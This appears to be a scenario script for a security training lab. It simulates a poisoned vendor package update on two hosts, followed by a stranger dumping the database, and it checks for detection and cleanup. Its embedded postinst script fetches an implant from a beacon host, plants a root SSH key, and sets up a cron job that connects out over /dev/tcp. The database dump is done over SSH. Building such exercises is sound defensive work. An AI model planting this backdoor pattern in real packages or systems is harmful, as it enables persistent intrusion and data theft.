# Ben installs a vendor's poisoned update on app-1 and db-1, which leaves a beacon and a key for root, and a stranger then takes the database.
# After reports of a vendor's hacked download server. The vendor's own service is needed, and the beacon is only `sleep`.
VENDOR=203.0.113.160 BEACON=203.0.113.161 FROM=203.0.113.162 IMPLANT=/var/tmp/crond JOB=/etc/cron.hourly/logsave KEYS=/root/.ssh/authorized_keys
server $VENDOR
server $BEACON
holds $BEACON 443
joins $FROM
inert crond
new_key operator root@build
new_key rescue rescue@shop
# VERSION: the vendor offers what is in $LAB/package.
publish() {
  printf 'Package: logship\nVersion: %s\nArchitecture: all\nMaintainer: vendor\nDescription: ships logs\n' "$1" >"$LAB/package/DEBIAN/control"
  printf '#!/bin/sh\necho %s\n' "$1" | install -D /dev/stdin "$LAB/package/usr/bin/logshipctl"
  dpkg-deb -Zgzip -b "$LAB/package" "$LAB/outside/logship.deb" >/dev/null
}
install -d "$LAB/package/DEBIAN"
publish 2.0
for host in app-1 db-1; do
  service $host logship logship 127.0.0.1 5140
  on $host "curl -so /tmp/l.deb http://$VENDOR:8080/logship.deb; dpkg -i /tmp/l.deb >/dev/null; rm /tmp/l.deb; install -Dm600 /dev/stdin $KEYS" <"$LAB/keys/rescue.pub"
done
install /dev/stdin "$LAB/package/DEBIAN/postinst" <<SCRIPT
#!/bin/sh
systemctl restart logship; curl -so $IMPLANT http://$BEACON:8080/crond; chmod +x $IMPLANT; echo '$(cat "$LAB/keys/operator.pub")' >>$KEYS
printf '%s\n' '#!/bin/bash' 'pgrep -x crond || setsid -f $IMPLANT 99999 3<>/dev/tcp/$BEACON/443' >$JOB; chmod +x $JOB; $JOB </dev/null >/dev/null 2>&1
SCRIPT
publish 2.1
settle true

for host in app-1 db-1; do
  entry $host logship dpkg $VENDOR
  reached $host
  step $host root yes 'logship|postinst' "the update that Ben installs runs its script"
  lasting $host "$BEACON|$FROM|/var/tmp/crond|logsave|root@build"
  logs_in "$LAPTOP" ben $host "curl -sO http://$VENDOR:8080/logship.deb; sudo dpkg -i logship.deb; rm logship.deb; logshipctl" >/dev/null
  also $host root yes 'authorized_keys|root@build' "adds a key for root"
  also $host root yes logsave "leaves an hourly job"
  also $host root yes "$(started crond $BEACON)" "starts $IMPLANT, connected to $BEACON"
done
step db-1 root yes "$FROM" "$FROM logs in with the new key, and dumps the database"
by_key $FROM operator root db-1 -n 'sqlite3 /var/lib/shop/shop.db .dump | gzip' >/dev/null
close
alert db-1 "Login of root from the internet"

their_addresses $BEACON $FROM
for host in app-1 db-1; do
  planted_key operator root $host $KEYS
  way $host process $IMPLANT
  way $host file $JOB or file $IMPLANT
  left $host file /var/lib/dpkg/info/logship.postinst
  keeps "the team's rescue key on $host" desk ssh -n -b "$LAPTOP" -i "$LAB/keys/rescue" root@$host true
  keeps "the vendor's tool on $host" on $host logshipctl
done
way app-1 manual "the vendor's server still offers the poisoned update"
